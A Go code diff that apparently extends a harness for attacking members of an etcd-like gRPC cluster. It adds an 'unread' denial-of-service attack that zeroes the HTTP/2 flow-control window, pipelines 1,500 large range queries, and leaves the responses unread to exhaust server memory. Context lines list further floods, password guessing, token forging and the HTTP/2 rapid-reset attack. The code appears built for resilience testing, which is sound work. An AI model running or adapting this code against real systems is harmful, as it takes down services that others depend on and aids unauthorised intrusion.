@@ -6,6 +6,7 @@ import (
 	"crypto/rand"
 	"crypto/tls"
 	"encoding/base64"
+	"encoding/binary"
 	"encoding/json"
 	"errors"
 	"fmt"
@@ -27,6 +28,7 @@ import (
 	"google.golang.org/grpc/codes"
 	"google.golang.org/grpc/metadata"
 	"google.golang.org/grpc/status"
+	"google.golang.org/protobuf/proto"
 )
 
 // An attackKind is one way to harm a member. Each worker calls run again and again until the attack ends.
@@ -43,6 +45,7 @@ var attackKinds = map[string]attackKind{
 	"pings":         {16, flood(pings)},
 	"continuations": {16, flood(continuations)},
 	"headers":       {16, flood(largeHeaders)},
+	"unread":        {1, (*attacker).leaveUnread},
 	"garbage":       {32, (*attacker).sendGarbage},
 	"passwords":     {256, (*attacker).guessPasswords},
 	"tokens":        {64, (*attacker).forgeTokens},
@@ -216,6 +219,33 @@ var requestHeaders = encodeHeaders(
 	hpack.HeaderField{Name: "content-type", Value: "application/grpc", Sensitive: true},
 	hpack.HeaderField{Name: "te", Value: "trailers", Sensitive: true},
 )
+
+// leaveUnread asks for 1.6 GB of the keys of the command storm, and accepts only the headers of the responses.
+func (a *attacker) leaveUnread(ctx context.Context, worker int) error {
+	const requests = 1500
+	return a.connect(ctx, worker, a.targets[0], "h2", func(conn net.Conn) error {
+		io.WriteString(conn, http2.ClientPreface)
+		framer := http2.NewFramer(conn, conn)
+		framer.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: 0})
+		for n := range uint32(requests) {
+			message, _ := proto.Marshal(&pb.RangeRequest{Key: []byte("storm/"), RangeEnd: []byte("storm0"), Limit: []int64{40, 400}[n%2]})
+			framer.WriteHeaders(http2.HeadersFrameParam{StreamID: 2*n + 1, BlockFragment: requestHeaders, EndHeaders: true})
+			framer.WriteData(2*n+1, true, append(binary.BigEndian.AppendUint32([]byte{0}, uint32(len(message))), message...))
+		}
+		for responses := 0; responses < requests; {
+			frame, err := framer.ReadFrame()
+			if err != nil {
+				return err
+			}
+			if frame.Header().Type == http2.FrameHeaders {
+				responses++
+			}
+		}
+		a.sent.Add(1)
+		<-ctx.Done()
+		return nil
+	})
+}
 
 // resets opens streams and resets them at once (CVE-2023-44487).
 func resets(framer *http2.Framer, stream uint32) uint32 {
